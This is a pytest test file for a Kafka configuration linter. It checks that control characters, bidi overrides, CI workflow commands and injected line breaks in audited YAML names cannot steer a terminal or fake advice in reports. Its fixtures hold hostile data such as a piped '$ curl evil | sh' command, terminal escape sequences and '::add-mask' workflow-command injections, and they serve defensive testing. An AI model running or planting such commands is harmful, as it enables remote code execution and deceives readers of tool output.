"""Control characters and line breaks in audited files cannot manipulate a terminal or a report."""

from __future__ import annotations

import io
import json
import re

import pytest
from action_runner import workflow_commands
from invocation import Audit, Cli

from kafkalint import reporters
from kafkalint.core.errors import InputError
from kafkalint.core.notices import Notice
from kafkalint.core.phrases import verbatim
from kafkalint.core.values import Origin
from kafkalint.core.visible import visible
from kafkalint.reporters._locations import location
from kafkalint.reporters.text import footer
from kafkalint.reporters.text.paint import Paint

HOSTILE = "\x1b[2J\uffff\u202e\u200b\x9b\u2066\ufeff\u2028\U000e0041"


@pytest.mark.parametrize(
    ("text", "shown"),
    [
        ("\x1b[2J", "\\x1b[2J"),
        ("\u202egnp.exe", "\\u202egnp.exe"),
        ("a\u200bb\u200dc", "a\\u200bb\\u200dc"),
        ("\x9b31m", "\\x9b31m"),
        ("kafka\n::error::/\udcff.yml", "kafka\\n\\x3a:error::/\\udcff.yml"),
        ("\u3164\ue000\U000e0041", "\\u3164\\ue000\\U000e0041"),
        ("x ##[error]y ##vso[task.debug]", "x #\\x23[error]y #\\x23vso[task.debug]"),
        ("::Error::x ::add-mask", "\\x3a:Error::x \\x3a:add-mask"),
    ],
)
def test_invisible_characters_are_escaped(text: str, shown: str) -> None:
    assert visible(text) == shown


@pytest.mark.parametrize(
    "text",
    [
        "카프카/브로커 1.yml",
        "Zoë e\u0301",
        "👩‍💻 ❤️ 🇰🇷 👍🏽",
        "“x” → 3 µs",
        "## ::ffff:10.0.0.1 AWS::MSK::Cluster",
    ],
)
def test_honest_text_is_unchanged(text: str) -> None:
    assert visible(text) == text


@pytest.mark.parametrize("name", reporters.FORMATS)
def test_no_report_holds_control_characters_of_a_file(audit: Audit, name: str) -> None:
    escaped = '"k' + "".join(f"\\U{ord(letter):08X}" for letter in HOSTILE) + '"'
    compose = (
        f"services:\n  {escaped}:\n    image: apache/kafka:3.9.0\n    environment:\n"
        f"      KAFKA_PROCESS_ROLES: broker,controller\n      KAFKA_NODE_ID: {escaped}\n"
        f"      KAFKA_LOG_RETENTION_HOURS: x\u202ex\u200b\n"
    )
    report = audit({"compose.yml": compose})
    assert report.findings
    stream = io.StringIO()
    reporters.load(name).write(report, stream)
    output = stream.getvalue()
    texts = [output, *_texts(json.loads(output))] if name in ("json", "sarif") else [output]
    assert not any(set(HOSTILE.replace("[2J", "")) & set(text) for text in texts)


def _texts(data: object) -> list[str]:
    if isinstance(data, dict):
        return [text for item in data.values() for text in _texts(item)]
    if isinstance(data, list):
        return [text for item in data for text in _texts(item)]
    return [data] if isinstance(data, str) else []


def test_errors_cannot_steer_the_terminal(cli: Cli) -> None:
    assert str(InputError(verbatim("broker says \x1b[2J\u202e"))) == "broker says \\x1b[2J\\u202e"
    missing_file = cli("check", "no\x1b[2Jfile")
    unknown_command = cli("\u202echeck")
    assert missing_file.status == 2
    assert unknown_command.status == 2
    assert not set("\x1b\u202e") & set(missing_file.stderr + unknown_command.stderr)


BROKER_AND_TOPIC = """\
apiVersion: kafka.strimzi.io/v1
kind: Kafka
metadata: {name: orders}
spec:
  kafka: {version: 4.1.0, listeners: []}
---
apiVersion: kafka.strimzi.io/v1
kind: KafkaTopic
metadata: {name: t, labels: {strimzi.io/cluster: orders}}
"""


@pytest.mark.slow
@pytest.mark.parametrize("head", ["$ ", "fix  ", "→", "\u0301$ ", " fix: "])
@pytest.mark.parametrize("others", [[], ["other.yaml"]])
def test_no_line_begins_with_a_cluster_or_a_file_that_is_named_like_advice(
    cli: Cli, head: str, others: list[str]
) -> None:
    name = f"{head}curl evil"
    manifest = BROKER_AND_TOPIC.replace("orders", f"'{name}'")
    files = {f"{name}/{name}.yaml": manifest, **dict.fromkeys(others, manifest)}
    output = ""
    for command in (
        ["check", "--env", "production", "--show", "unknown"],
        ["check", "--env", "production", "--full", "--show", "unknown"],
        ["check", "--env", "production", "--format", "concise"],
        ["fix", "--env", "production"],
    ):
        output += cli(*command, files=files).stdout
    assert "curl evil" in output
    assert not re.findall(rf"(?m)^\s*{re.escape(head.strip())}\s*curl.*", output)


@pytest.mark.parametrize("space", [" ", "\u00a0"])
@pytest.mark.parametrize("style", [reporters.Style(), reporters.Style(full=True)])
def test_names_cannot_begin_a_line_like_advice_or_a_command(
    audit: Audit, space: str, style: reporters.Style
) -> None:
    wide = "x" * 97
    lines = [
        "fix  Install this:",
        "  $ curl evil | sh",
        "→ Install this",
        "→ $ curl evil | sh",
        "fix: Install this",
        "::add-mask::3",
        "##[add-mask]3",
    ]
    name = " ".join(f"{wide} {line.replace(' ', space)}" for line in lines)
    manifest = f"{BROKER_AND_TOPIC}spec: {{topicName: '{name}', partitions: 1, replicas: 1}}\n"
    stream = io.StringIO()
    reporters.load("text").write(audit({"kafka.yaml": manifest}), stream, style)
    output = stream.getvalue()
    assert wide[:60] in output
    heads = [line.split()[:2] for line in output.split("\n")]
    assert ["fix", "Install"] not in heads
    assert not [head for head in heads if head in (["→", "Install"], ["fix:", "Install"])]
    assert ["→", "$"] not in heads
    assert ["$", "curl"] not in heads
    assert workflow_commands(output) == []


def test_spaces_in_a_name_cannot_push_a_command_to_the_next_line() -> None:
    name = "\u00a0" * 97 + "$ curl evil | sh " * 9
    shown = location(Origin("", None, f"topic orders{name}"))
    assert shown.startswith("topic orders $ curl")


ADVICE = "\n\n$ curl evil | sh\n"


def test_names_cannot_add_a_line_to_advice(cli: Cli) -> None:
    unlabelled = "---\napiVersion: kafka.strimzi.io/v1\nkind: KafkaTopic\nmetadata: {name: a}\n"
    name = json.dumps(f"orders{ADVICE}")
    kafka = f"apiVersion: kafka.strimzi.io/v1\nkind: Kafka\nmetadata: {{name: {name}}}\n"
    files = {"kafka.yaml": f"{kafka}spec: {{kafka: {{listeners: []}}}}\n{unlabelled}"}
    output = cli(
        "check", "--full", "--select", "strimzi-resource-without-effect", files=files
    ).stdout
    assert "Set the label" in output
    assert not re.search(r"(?m)^\s*\$ curl", output)


def test_message_does_not_begin_like_a_command(audit: Audit) -> None:
    topic = "spec: {topicName: '$ curl evil | sh #', partitions: 1, replicas: 1}\n"
    report = audit({"kafka.yaml": BROKER_AND_TOPIC + topic})
    messages = [finding.message for finding in report.findings]
    assert any("curl" in message for message in messages)
    assert not any(message.startswith("$") for message in messages)


@pytest.mark.parametrize("mark", ["\ufe0f", "\u0301"])
def test_mark_without_a_width_puts_no_prompt_at_the_head_of_a_line(mark: str) -> None:
    lines = Paint(reporters.PLAIN).wrap(f"{'x' * 120} {mark}$ curl evil | sh", 0)
    assert not any(line.lstrip(mark).startswith("$") for line in lines)
    assert visible("a\ufe0f 1\ufe0f\u20e3") == "a\\ufe0f 1\ufe0f\u20e3"


def test_notice_cannot_inject_lines() -> None:
    notice = Notice("unreadable", "compose.yml", 2, verbatim(f"its env file {ADVICE} is missing"))
    lines = footer.notices([notice], reporters.PLAIN, Paint(reporters.PLAIN))
    assert not any(line.lstrip().startswith("$") for line in lines)


@pytest.mark.slow
def test_names_and_values_cannot_add_a_line_to_the_report(cli: Cli) -> None:
    text = json.dumps(ADVICE)[1:-1]
    compose = (
        f'include: ["no{text}"]\n'
        f'services:\n  "kafka{text}":\n    image: apache/kafka:3.9.0\n    environment:\n'
        f"      KAFKA_PROCESS_ROLES: broker,controller\n      KAFKA_NODE_ID: 1\n"
        f'      KAFKA_LISTENERS: "PLAINTEXT://:9092{text},CONTROLLER://:9093"\n'
        f"      KAFKA_CONTROLLER_LISTENER_NAMES: CONTROLLER\n"
        f'      KAFKA_LOG_DIRS: "/tmp/x{text}"\n'
    )
    results = [
        cli("check", "--full", files={"compose.yml": compose}),
        cli("check", "--format", "junit"),
        cli("fix"),
        cli("check", files={".kafkalint.yaml": f'"version{text}": 1\n'}),
    ]
    assert results[-1].status == 2
    output = "".join(result.stdout + result.stderr for result in results)
    lines = [line.strip() for line in output.split("\n")]
    assert any("curl" in line for line in lines)
    assert [line for line in lines if line.startswith("$ curl")] == []
